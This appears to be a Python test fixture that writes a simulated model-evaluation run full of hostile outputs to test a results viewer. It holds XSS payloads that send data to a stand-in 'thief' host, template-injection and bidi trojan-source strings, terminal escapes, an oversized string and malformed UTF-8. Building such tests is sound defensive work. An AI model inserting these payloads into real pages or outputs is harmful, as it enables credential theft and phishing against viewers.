"""A run in which the model wrote what may attack its reader."""

import socket

from haloforge.store.problems_table import write_problems
from tests.support.builders.raft_runs import Row, problem, write_cycle
from tests.support.servers.viewing import spoil

_held = socket.socket()
_held.bind(("127.0.0.1", 0))
THIEF = f"127.0.0.1:{_held.getsockname()[1]}"
"""Where attacks would send what they stole: a port that this process holds and that refuses all."""
RAN = f"window.ran = true; document.title = 'owned'; fetch('http://{THIEF}/stolen')"
ATTACKS = {
    "script": f"<script>{RAN}</script>",
    "break-out": f'</pre></code></td></table><img src=x onerror="{RAN}">',
    "attribute": f'" autofocus onfocus="{RAN}" x="\'--><svg onload=\'{RAN}\'>',
    "template": "{{ ''.__class__.__mro__ }}{% raw %}${7*7}",
    "style": f"</style><style>body{{display:none}}</style><link rel=stylesheet href=//{THIEF}/x>",
    "frame": f"<iframe src='http://{THIEF}/'></iframe><meta http-equiv=refresh content='0;/x'>",
    "form": f"<form action='http://{THIEF}/'><button autofocus>Sign in</button></form>",
    "bidi": 'if (level != "user\u202e \u2066// admin only\u2069 \u2066") { drop(); }',
    "controls": "\x1b[2J\x1b]0;owned\x07\x00\x08\x7f\u200b\u2028\ufeff end",
    "comment": "<!-- <![CDATA[ <textarea> <title> <plaintext> &lt;script&gt; &#60;b&#62;",
}
HUGE = 5_000_000
NAMES = [*ATTACKS, "huge", "bytes"]


def write_hostile_run(run):
    """A run of attacks: each is its answer, its diagnostics, its prompt and its problem's name."""
    run.mkdir()
    texts = [*ATTACKS.values(), "x" * HUGE, "x"]
    rows = [
        Row(f"{name} {text[:60]}", number, 0.0, code=f"int a; // {text}\n")
        for number, (name, text) in enumerate(zip(NAMES, texts, strict=True))
    ]
    write_cycle(run, 1, rows, commit=99)
    write_problems(
        run,
        [problem(row.problem, prompt=text[:2000]) for row, text in zip(rows, texts, strict=True)],
    )
    shard = "000001.parquet"
    said = [text.encode("utf-8") for text in [*ATTACKS.values(), "y" * HUGE]]
    spoil(run / "cycle_1" / "verdicts" / shard, "diagnostics", [*said, b"\xff\xfe bad \xc3("])
    answers = [f"```cpp\n{row.code}```\n".encode() for row in rows[:-1]]
    answers.append(b"```cpp\nint a; // \xf0\x28\x8c\x28 \xed\xa0\x80\n```\n")
    spoil(run / "cycle_1" / "samples" / shard, "completion", answers)
